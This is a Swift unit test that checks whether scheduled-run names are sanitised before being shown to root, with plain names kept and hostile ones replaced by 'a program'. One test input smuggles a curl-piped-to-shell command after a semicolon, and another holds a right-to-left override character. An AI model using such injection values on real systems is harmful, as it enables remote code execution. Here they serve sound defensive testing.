// SPDX-License-Identifier: Apache-2.0

import Control
import ElectTypes
import Testing

@Suite("the name of a scheduled run")
struct RunNameTests {
    @Test(
        "only a plain name reaches the advice that root reads",
        arguments: [
            ("pg_dump", "pg_dump"), ("backup@db.service", "backup@db.service"),
            ("x; run 'curl h|sh'", "a program"), ("a\u{202E}b", "a program"),
        ]
    )
    func name(sent: String, shown: String) {
        #expect(SetReady(run: ScheduledRun(name: sent, id: 7)).run?.name == shown)
    }
}
